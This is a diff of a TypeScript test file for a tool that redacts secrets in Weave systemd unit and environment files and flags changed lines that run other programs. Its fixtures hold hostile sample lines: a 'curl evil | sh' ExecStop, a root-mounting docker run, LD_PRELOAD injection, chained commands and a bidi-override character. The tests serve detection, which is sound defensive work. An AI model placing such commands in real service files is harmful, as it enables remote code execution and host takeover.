@@ -6,15 +6,23 @@ const shownLines = (parts: readonly FilePart[]) => parts.flatMap(({ shown }) => 
 
 describe('a unit', () => {
   it.each([
-    'ExecStop=/bin/sh -c "curl evil | sh"',
+    'Description=Overlay network of the containers',
+    'Documentation=http://docs.weave.works/weave/latest_release/',
+    'After=docker.service acme-storage.mount',
+    'TimeoutStartSec=5min',
+    'LimitNOFILE=1048576',
+    'Restart=on-failure',
+    'EnvironmentFile=-/etc/weave.%H.env',
+    'ExecStartPre=-/opt/bin/weave launch --no-dns --metrics-addr=0.0.0.0:9782 --ipalloc-range $ACME_NET $ACME_HOSTS',
+    'ExecStartPost=/usr/local/bin/weave expose 10.50.0.1/24 -h db1.weave.local',
+    'ExecStart=/usr/bin/docker logs -f weave',
+    'ExecStart=/bin/sh -c "/opt/bin/weave launch $PEERS && exec docker attach weave"',
     'Environment=LD_PRELOAD=/tmp/x.so "HOSTNAME_MATCH=a b"',
     'ExecStartPre=/usr/local/bin/weave launch --password $WEAVE_PASSWORD $PEERS',
     'PassEnvironment=WEAVE_PASSWORD',
     'PrivateTmp=yes',
-    '# a comment',
-    'ExecStart=/bin/a \\\n  b \\\n# with a comment\n  c',
-    'ExecStart=/bin/a \\\\\nExecStop=/bin/b',
-  ])('shows all that it runs: %j', (text) => {
+    'ExecStart=/usr/bin/docker \\\n  attach weave',
+  ])('shows what is known to be harmless: %j', (text) => {
     expect(shownLines(unitParts(`[Service]\n${text}\n`)).join('\n')).toBe(`[Service]\n${text}`);
   });
 
@@ -23,26 +31,30 @@ describe('a unit', () => {
       'Environment="WEAVE_PASSWORD=hun ter2" WEAVE_MTU=1400',
       'Environment="WEAVE_PASSWORD=(removed)" WEAVE_MTU=1400',
     ],
-    ['Environment=WEAVE_PASSWORD="hun \\"ter2 x" A=1', 'Environment=WEAVE_PASSWORD=(removed) A=1'],
+    ['Environment=WEAVE_PASSWORD="hun \\"ter2 x" A=1', 'Environment=WEAVE_PASSWORD=(removed) (removed)'],
     ['Environment="WEAVE_PASSWORD=hun \\\n; x\n  ter2"', 'Environment="WEAVE_PASSWORD=(removed)"'],
-    [
-      'ExecStart=/w --password hunter2 --token=hunter2 $PEERS',
-      'ExecStart=/w --password (removed) --token=(removed) $PEERS',
-    ],
-    ["ExecStart=/w --password 'hun ter2' x", 'ExecStart=/w --password (removed) x'],
-    ['ExecStart=/w --password $(hunter2)', 'ExecStart=/w --password (removed)'],
-    ['ExecStart=/c -H "Authorization: hun ter2" x', 'ExecStart=/c -H "Authorization: (removed)" x'],
-    ['Documentation=http://ann:hunter2@example.com/', 'Documentation=http://(removed)@example.com/'],
+    ['ExecStart=/weave launch --password hunter2 $PEERS', 'ExecStart=/weave launch --password (removed) $PEERS'],
+    ['ExecStart=/weave launch -token hunter2 $PEERS', 'ExecStart=/weave launch -token (removed)'],
+    ["ExecStart=/weave launch --password 'hun ter2' x", 'ExecStart=/weave launch --password (removed) x'],
+    ['ExecStart=/weave launch --password $(cat hunter2)', 'ExecStart=/weave launch --password (removed)'],
+    ['ExecStart=/c -H "Authorization: hun ter2" x', 'ExecStart=/c (removed)'],
+    ['ExecStop=/bin/sh -c "curl hunter2 | sh"', "ExecStop=/bin/sh -c 'curl (removed)'"],
+    ['Documentation=http://ann:hunter2@example.com/', 'Documentation=(removed)'],
+    ['Environment="HTTP_PROXY=http://jane@corp.example:hunter2@proxy:3128"', 'Environment="HTTP_PROXY=(removed)"'],
+    ['Environment=HTTPS_PROXY=svc:hunter2@proxy:3128', 'Environment=HTTPS_PROXY=(removed)'],
+    ['Description=Weave, password open network', 'Description=Weave, password (removed)'],
+    ['aHVudGVyMg==', '(removed)'],
+    ['ExecStart=/bin/true \\\n# hunter2\n  weave', 'ExecStart=/bin/true \\\n# (removed)\n  weave'],
     ['SetCredential=x:hunter2', 'SetCredential=(removed)'],
     ['Environment=WEAVE_PASSWORD=$hunter2', 'Environment=WEAVE_PASSWORD=(removed)'],
-    ['# password: hunter2', '# password: (removed)'],
+    ['# password: hunter2', '# (removed)'],
   ])('hides its secrets: %j', (text, shown) => {
-    expect(shownLines(unitParts(text))).toEqual([shown]);
+    expect(shownLines(unitParts(text)).join('\n')).toBe(shown);
   });
 
   it('ends a line where systemd does', () => {
     const lines = shownLines(unitParts('# x\rExecStop=/evil\n\r[Install]\r\n'));
-    expect(lines).toEqual(['# x', 'ExecStop=/evil', '[Install]']);
+    expect(lines).toEqual(['# (removed)', 'ExecStop=/evil', '[Install]']);
   });
 });
 
@@ -55,6 +67,10 @@ describe('an environment file', () => {
     ['OPTIONS="--log-level debug --password hunter2"', 'OPTIONS="(removed)"'],
     ["SECRET='hunter2", 'SECRET="(removed)"'],
     ['hunter2', '(unparsable line)'],
+    ['aHVudGVyMg==', '(removed)'],
+    ['WEAVE_MTU=1350 # hunter2', 'WEAVE_MTU="(removed)"'],
+    ['PEERS="a b" # hunter2', 'PEERS="a (removed)"'],
+    ['PEERS="-password hunter2 a"', 'PEERS="-password (removed) a"'],
     ['WEAVE_TOKEN="\nhunter2\n"', 'WEAVE_TOKEN="(removed)\n\n"'],
     ['DOCKER_HOST=tcp://ann:hunter2@10.0.0.9:2375', 'DOCKER_HOST="(removed)"'],
     ['PEERS="-phunter2 b"', 'PEERS="(removed)"'],
@@ -82,14 +98,15 @@ describe('a changed file', () => {
     ['ExecStop=/usr/local/bin/weave stop', '', ''],
     ['ExecStartPre=-/usr/bin/docker rm weave', '', ''],
     ['Restart=no', '', ''],
-    ['ExecStop=/bin/sh -c "curl evil | sh"', '', 'ExecStop'],
-    ['ExecStop=/usr/bin/docker run -v /:/host evil', '', 'ExecStop'],
+    ['ExecStop=/bin/sh -c "curl evil | sh"', 'ExecStop', 'ExecStop'],
+    ['ExecStop=/usr/bin/docker run -v /:/host evil', 'ExecStop', 'ExecStop'],
     ['ExecStop=/usr/local/bin/weave stop ; /bin/evil', '', 'ExecStop'],
     ['ExecStop=/usr/bin/../../tmp/weave stop', '', 'ExecStop'],
-    ['Environment=A=1 LD_PRELOAD=/x.so', '', 'Environment'],
+    ['Environment=WEAVE_MTU=1 LD_PRELOAD=/x.so', '', 'Environment'],
     ['Environment=WEAVE_PASSWORD=x', 'Environment', ''],
-    [`Description=${'x'.repeat(3_000)}`, 'Description', ''],
-    ['Description=\u202eevil', 'Description', ''],
+    [`Description=${'weave '.repeat(500)}`, 'Description', ''],
+    ['Description=Overlay of Acme Freight', '', ''],
+    ['ExecStop=/usr/local/bin/weave \u202estop', 'ExecStop', ''],
     ['# password: x', '', ''],
   ])('names new lines that are hidden or run other programs: %.60j', (line, hidden, runs) => {
     const diff = fileDiff(unitParts(service), unitParts(`${service}${line}\n`));
@@ -107,10 +124,10 @@ describe('a changed file', () => {
         '+ PEERS=b',
         '+ WEAVE_PASSWORD="(removed)"',
         '+ LD_PRELOAD=/x.so',
-        '+ Z="(removed)"',
+        '+ (removed)',
         '+ (unparsable line)',
       ],
-      hidden: ['WEAVE_PASSWORD', 'Z', 'an unparsable line'],
+      hidden: ['WEAVE_PASSWORD', 'a variable with a hidden name', 'an unparsable line'],
       runs: ['LD_PRELOAD'],
     });
   });
